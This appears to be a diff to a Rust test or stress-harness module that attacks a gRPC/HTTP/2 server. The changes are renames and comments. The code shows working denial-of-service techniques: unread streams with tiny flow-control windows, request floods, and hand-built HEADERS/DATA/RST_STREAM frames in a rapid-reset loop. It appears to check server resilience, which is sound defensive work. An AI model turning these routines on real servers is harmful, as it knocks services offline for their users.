@@ -45,21 +45,22 @@ impl Attack {
         }
     }
 
-    /// Attacks an address until all is sent or the connections are closed. Returns them, so that they stay open.
+    /// Attacks an address until everything is sent or the server closes the connections, and adds the bytes sent to `sent`. Returns the
+    /// connections, so that they stay open.
     pub(crate) async fn execute(
         self,
-        at: SocketAddr,
+        address: SocketAddr,
         sent: &Arc<AtomicU64>,
     ) -> anyhow::Result<Vec<Attacker>> {
         let (connections, calls) = match self {
             Self::Unread => (1, 500),
             Self::Flood => (8, 250),
             Self::Announced => (7, 10_000),
-            Self::Cancelled => return cancel(at, sent).await.map(|()| Vec::new()),
+            Self::Cancelled => return cancel(address, sent).await.map(|()| Vec::new()),
         };
         let mut attackers = Vec::new();
         for _ in 0..connections {
-            let mut attacker = Attacker::connect(at, Arc::clone(sent)).await?;
+            let mut attacker = Attacker::connect(address, Arc::clone(sent)).await?;
             for _ in 0..calls {
                 if attacker.call(self).await.is_err() {
                     // The connection was closed, as it should be.
@@ -73,12 +74,12 @@ impl Attack {
 }
 
 impl Attacker {
-    async fn connect(at: SocketAddr, sent: Arc<AtomicU64>) -> anyhow::Result<Self> {
-        let stream = TcpStream::connect(at).await?;
+    async fn connect(address: SocketAddr, sent: Arc<AtomicU64>) -> anyhow::Result<Self> {
+        let stream = TcpStream::connect(address).await?;
         let (connection, driver) = Builder::new()
             .initial_window_size(1)
             .initial_max_send_streams(100)
-            .handshake(Counted { stream, sent })
+            .handshake(CountingSocket { stream, sent })
             .await?;
         // If the connection breaks, the calls on it fail.
         tokio::spawn(driver);
@@ -88,6 +89,7 @@ impl Attacker {
         })
     }
 
+    /// Begins one call of the attack, and keeps its stream open without reading the response.
     async fn call(&mut self, attack: Attack) -> anyhow::Result<()> {
         let (path, body) = match attack {
             Attack::Unread | Attack::Flood | Attack::Cancelled => (GET, get()),
@@ -108,17 +110,19 @@ impl Attacker {
 
 /// Asks for the value and cancels at once, again and again, until the server closes the connection. The frames are made by hand,
 /// because h2 does not send a request that it knows to be cancelled.
-async fn cancel(at: SocketAddr, sent: &AtomicU64) -> anyhow::Result<()> {
-    let (mut answers, mut stream) = TcpStream::connect(at).await?.into_split();
+async fn cancel(address: SocketAddr, sent: &AtomicU64) -> anyhow::Result<()> {
+    let (mut answers, mut stream) = TcpStream::connect(address).await?.into_split();
     let unread = tokio::spawn(async move { tokio::io::copy(&mut answers, &mut sink()).await });
     let mut frames = BytesMut::from(&b"PRI * HTTP/2.0\r\n\r\nSM\r\n\r\n"[..]);
     frame(&mut frames, SETTINGS, 0, 0, &[]);
-    let (headers, get) = (headers(), get());
+    let headers = headers();
+    let get = get();
     for call in 0.. {
+        // The streams that a client opens have odd numbers.
         let id = 2 * call + 1;
         frame(&mut frames, HEADERS, END_HEADERS, id, &headers);
         frame(&mut frames, DATA, END_STREAM, id, &get);
-        frame(&mut frames, RST_STREAM, 0, id, &8_u32.to_be_bytes());
+        frame(&mut frames, RST_STREAM, 0, id, &CANCEL.to_be_bytes());
         if frames.len() > 64 << 10 {
             if unread.is_finished() || stream.write_all(&frames).await.is_err() {
                 break;
@@ -130,7 +134,7 @@ async fn cancel(at: SocketAddr, sent: &AtomicU64) -> anyhow::Result<()> {
     Ok(())
 }
 
-/// An HTTP/2 frame (RFC 9113, §4.1).
+/// Appends an HTTP/2 frame to `frames` (RFC 9113, §4.1).
 fn frame(frames: &mut BytesMut, kind: u8, flags: u8, stream: u32, payload: &[u8]) {
     frames.put_uint(payload.len() as u64, 3);
     frames.put_u8(kind);
@@ -151,7 +155,7 @@ fn headers() -> Vec<u8> {
     ];
     let mut block = Vec::new();
     for (name, value) in fields {
-        block.push(0x10);
+        block.push(NEVER_INDEXED);
         for text in [name, value] {
             block.push(text.len() as u8);
             block.extend(text.as_bytes());
@@ -160,6 +164,7 @@ fn headers() -> Vec<u8> {
     block
 }
 
+/// The gRPC message that asks for the large value.
 fn get() -> Bytes {
     let get = GetRequest {
         key: LARGE.to_owned(),
@@ -178,12 +183,12 @@ fn message(length: u32, bytes: &[u8]) -> Bytes {
 }
 
 /// A socket that counts the bytes it sends.
-struct Counted {
+struct CountingSocket {
     stream: TcpStream,
     sent: Arc<AtomicU64>,
 }
 
-impl AsyncRead for Counted {
+impl AsyncRead for CountingSocket {
     fn poll_read(
         mut self: Pin<&mut Self>,
         context: &mut Context<'_>,
@@ -193,7 +198,7 @@ impl AsyncRead for Counted {
     }
 }
 
-impl AsyncWrite for Counted {
+impl AsyncWrite for CountingSocket {
     fn poll_write(
         mut self: Pin<&mut Self>,
         context: &mut Context<'_>,
@@ -223,5 +228,9 @@ const RST_STREAM: u8 = 3;
 const SETTINGS: u8 = 4;
 const END_STREAM: u8 = 1;
 const END_HEADERS: u8 = 4;
+/// The error code of a cancelled stream (RFC 9113, §7).
+const CANCEL: u32 = 8;
+/// Begins a header field with a literal name that is never indexed (RFC 7541, §6.2.3).
+const NEVER_INDEXED: u8 = 0x10;
 /// The key of the value that attackers ask for.
 pub(crate) const LARGE: &str = "large";
